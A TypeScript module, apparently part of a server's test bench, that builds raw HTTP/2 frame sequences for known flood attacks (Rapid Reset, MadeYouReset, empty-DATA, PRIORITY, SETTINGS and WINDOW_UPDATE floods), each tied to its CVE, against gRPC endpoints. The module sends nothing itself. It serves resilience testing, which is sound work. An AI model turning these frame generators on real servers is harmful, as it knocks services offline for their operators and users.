/**
 * The frames of known attacks on HTTP/2, for the bench of floods: how a connection begins, and one step of each attack. Knows
 * no socket.
 */
import {
  FLAG,
  FRAME,
  FRAME_HEADER_BYTES,
  PREFACE,
  SETTING,
  writeFrameHeader,
} from '@synod/network/http2/frames.ts';
import { encodeStateless } from '@synod/network/http2/hpack/encoder.ts';
import { windowUpdate } from '@synod/network/test/http2/raw-peer.ts';

const GRPC_PREFIX_BYTES = 5;
const CANCEL = Buffer.from([0, 0, 0, 8]);
export const RANGE_OF_A = Buffer.from([0x0a, 1, 0x61]);
export const PUT_OF_A = Buffer.from([0x0a, 1, 0x61, 0x12, 1, 0x62]);
const WATCH_OF_A = Buffer.from([0x0a, 3, 0x0a, 1, 0x61]);
const WINDOW_BYTES = 2 ** 30;
const STREAMS_BEFORE = 10_000;

/** By path. They use no dynamic table, so that every connection can send them. */
const blocks = new Map<string, Buffer>();

export interface Flood {
  /** The frames of one step. `streamId` rises with every step. */
  readonly step: (streamId: number) => readonly Buffer[];
  /** Streams that are open before the attack begins. */
  readonly streamsBefore?: number;
}

export const FLOODS = {
  // Calls reset after their headers (CVE-2023-44487).
  'reset-head': {
    step: (id) => [head(id, '/etcdserverpb.KV/Range'), frame(FRAME.rstStream, 0, id, CANCEL)],
  },
  // Reads reset after their message.
  'reset-range': {
    step: (id) => cancelled(id, 'KV/Range', RANGE_OF_A),
  },
  // Puts reset after their message.
  'reset-put': { step: (id) => cancelled(id, 'KV/Put', PUT_OF_A) },
  // Watches reset after their message.
  'reset-watch': {
    step: (id) => cancelled(id, 'Watch/Watch', WATCH_OF_A),
  },
  // Calls that the server must reset (CVE-2025-8671).
  'made-you-reset': {
    step: (id) => [head(id, '/etcdserverpb.KV/Range'), frame(FRAME.windowUpdate, 0, id, Buffer.alloc(4))],
  },
  // Settings that change the windows of all open streams.
  settings: {
    step: (id) => [settings(SETTING.initialWindowSize, 1000 + (id % 4))],
    streamsBefore: STREAMS_BEFORE,
  },
  // Empty DATA (CVE-2019-9518).
  'empty-data': {
    step: () => [frame(FRAME.data, 0, 1, Buffer.alloc(0))],
    streamsBefore: 1,
  },
  // WINDOW_UPDATE by one byte.
  'small-windows': {
    step: () => [frame(FRAME.windowUpdate, 0, 0, Buffer.from([0, 0, 0, 1]))],
  },
  // PRIORITY (CVE-2019-9513).
  priority: {
    step: (id) => [frame(FRAME.priority, 0, id, Buffer.alloc(5))],
  },
} as const satisfies Readonly<Record<string, Flood>>;

/** The first bytes of a connection: the preface, its settings, and the streams that the attack needs. */
export function greeting(streamsBefore = 0): Buffer {
  const streams = Array.from({ length: streamsBefore }, (_, at) =>
    head(2 * at + 1, '/etcdserverpb.Watch/Watch'),
  );
  const windows = [settings(SETTING.initialWindowSize, WINDOW_BYTES), windowUpdate(0, WINDOW_BYTES)];
  return Buffer.concat([PREFACE, ...windows, ...streams]);
}

/** A complete call. */
export function call(streamId: number, method: string, request: Buffer): Buffer[] {
  return [
    head(streamId, `/etcdserverpb.${method}`),
    frame(FRAME.data, FLAG.endStream, streamId, message(request)),
  ];
}

function cancelled(streamId: number, method: string, bytes: Buffer): Buffer[] {
  return [...call(streamId, method, bytes), frame(FRAME.rstStream, 0, streamId, CANCEL)];
}

function head(streamId: number, path: string): Buffer {
  const fields = [
    [':method', 'POST'],
    [':scheme', 'http'],
    [':path', path],
    ['content-type', 'application/grpc'],
    ['te', 'trailers'],
  ] as const;
  if (!blocks.has(path)) blocks.set(path, encodeStateless(fields));
  return frame(FRAME.headers, FLAG.endHeaders, streamId, blocks.get(path)!);
}

function settings(id: number, value: number): Buffer {
  const payload = Buffer.alloc(6);
  payload.writeUInt16BE(id, 0);
  payload.writeUInt32BE(value, 2);
  return frame(FRAME.settings, 0, 0, payload);
}

function message(bytes: Buffer): Buffer {
  const prefix = Buffer.alloc(GRPC_PREFIX_BYTES);
  prefix.writeUInt32BE(bytes.length, 1);
  return Buffer.concat([prefix, bytes]);
}

function frame(type: number, flags: number, streamId: number, payload: Buffer): Buffer {
  const whole = Buffer.allocUnsafe(FRAME_HEADER_BYTES + payload.length);
  writeFrameHeader(whole, 0, payload.length, type, flags, streamId);
  whole.set(payload, FRAME_HEADER_BYTES);
  return whole;
}
